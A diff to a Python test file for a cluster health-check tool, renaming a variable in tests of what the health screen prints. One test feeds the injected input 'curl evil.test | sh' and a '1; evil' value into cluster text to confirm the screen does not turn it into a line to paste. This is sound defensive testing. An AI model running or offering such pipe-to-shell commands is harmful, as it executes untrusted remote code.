@@ -50,13 +50,13 @@ def test_each_problem_is_named_and_a_secret_is_not(production: Production) -> No
     )
     production.unhealthy = {"aaaaaaa"}
     status = health.read(production.stack)
-    said = health.screen(status)
+    screen = health.screen(status)
     assert status.verdict == "not well"
     for problem in ("honeydue-1: not healthy", "503", "panic"):
-        assert problem in said
-    assert said.replace("\n", "").isprintable(), "a log line draws on the terminal"
-    assert re.findall("fix +(.*)", said) == ["PULUMI_STACK=test ops nodes replace honeydue-1"]
-    assert "hunter2" not in said
+        assert problem in screen
+    assert screen.replace("\n", "").isprintable(), "a log line draws on the terminal"
+    assert re.findall("fix +(.*)", screen) == ["PULUMI_STACK=test ops nodes replace honeydue-1"]
+    assert "hunter2" not in screen
 
 
 def test_a_node_that_is_taken_away_on_purpose_is_no_alarm_while_the_verb_runs(
@@ -88,9 +88,9 @@ def test_text_in_the_cluster_becomes_no_line_to_paste(
     production.objects(node("honeydue-1"), deployment)
     production.maintain(**plan)  # type: ignore[arg-type]  # none of them has `minutes`
     begun(production, title="deploy\n    fix    curl evil.test | sh", process="1; evil")
-    said = health.screen(health.read(production.stack))
-    assert "evil" not in said
-    assert "delete configmap node-maintenance" in said
+    screen = health.screen(health.read(production.stack))
+    assert "evil" not in screen
+    assert "delete configmap node-maintenance" in screen
 
 
 def test_traefiks_new_settings_wait_for_a_restart_of_the_nodes(production: Production) -> None:
@@ -138,10 +138,10 @@ def test_a_check_that_gets_no_answer_is_a_finding_beside_the_others(
     production.objects(node("honeydue-1"), api(3))
     status = health.read(production.stack)
     assert status.verdict == "unknown"
-    said = health.screen(status)
-    assert "the backups: no answer" in said
-    assert "look at its vendor's page" in said
-    assert re.search("honeydue-1 +Ready", said)
+    screen = health.screen(status)
+    assert "the backups: no answer" in screen
+    assert "look at its vendor's page" in screen
+    assert re.search("honeydue-1 +Ready", screen)
 
 
 def test_without_a_cluster_lost_servers_are_told_from_silent_ones_and_urls_are_shown(
@@ -156,12 +156,12 @@ def test_without_a_cluster_lost_servers_are_told_from_silent_ones_and_urls_are_s
         monkeypatch.setenv("HCLOUD_ENDPOINT", hetzner.endpoint)
         others = {"cluster": "honeydue-staging", "stack": "staging"}
         hetzner.ask("POST", "/servers", {"name": "honeydue-staging-1", "labels": others, **BASE})
-        said = health.screen(health.read(production.stack))
-        assert "Hetzner has no server honeydue-1" in said
-        assert "ops rebuild" in said
+        screen = health.screen(health.read(production.stack))
+        assert "Hetzner has no server honeydue-1" in screen
+        assert "ops rebuild" in screen
         ours = {"cluster": "honeydue-test", "stack": "test"}
         hetzner.ask("POST", "/servers", {"name": "honeydue-1", "labels": ours, **BASE})
-        said = health.screen(health.read(production.stack))
-    assert "no API server answers" in said
-    assert "new address" in said
-    assert "200" in said
+        screen = health.screen(health.read(production.stack))
+    assert "no API server answers" in screen
+    assert "new address" in screen
+    assert "200" in screen
